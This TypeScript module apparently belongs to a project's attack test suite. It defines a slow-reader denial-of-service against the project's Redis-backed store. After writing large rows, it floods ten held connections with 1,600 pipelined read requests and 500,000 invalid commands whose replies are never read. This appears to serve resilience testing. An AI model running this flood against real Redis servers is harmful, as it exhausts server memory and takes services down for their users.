import { setTimeout as pause } from 'node:timers/promises'
import { REDIS_PORT } from '../../../src/store/client/constants.ts'
import { type AttackSockets, type AttackTarget, encodeCommand } from './sockets.ts'

const CONNECTIONS = 10
/** Of the rows that are asked for again and again: all together hardly less than a batch may have. */
const ROWS = 900
const ROW_LENGTH = 1000
const HOST = 'rogue'
const SESSION = '0abc'

/**
 * Questions in one write, whose answers nobody reads. The rows that f0105f5 told to everybody, and what makes
 * the longest answers of what is left: refusals of a command of one byte.
 */
export async function runSlowReader(sockets: AttackSockets, { servers }: AttackTarget): Promise<void> {
  const [host = ''] = servers
  const row = `{"a":"${'x'.repeat(ROW_LENGTH)}"}`
  const rows = Array.from({ length: ROWS }, (_, i) => `P\tlink\tswp${i}\t${row}`).join('\n')
  sockets.open(host, REDIS_PORT, true, (socket) => {
    const now = String(Date.now())
    socket.write(encodeCommand('FCALL', 'netq_hello', '0', HOST, SESSION, SESSION, now))
    socket.write(encodeCommand('FCALL', 'netq_apply', '0', HOST, SESSION, '0', '1', now, rows))
  })
  await pause(300)
  const requests = encodeCommand('FCALL_RO', 'netq_rows', '0', 'link', HOST).repeat(1600)
  const invalidCommands = 'x\r\n'.repeat(500_000)
  await sockets.hold([{ host, port: REDIS_PORT }], CONNECTIONS, false, (socket) => {
    socket.write(requests)
    socket.write(invalidCommands)
  })
}
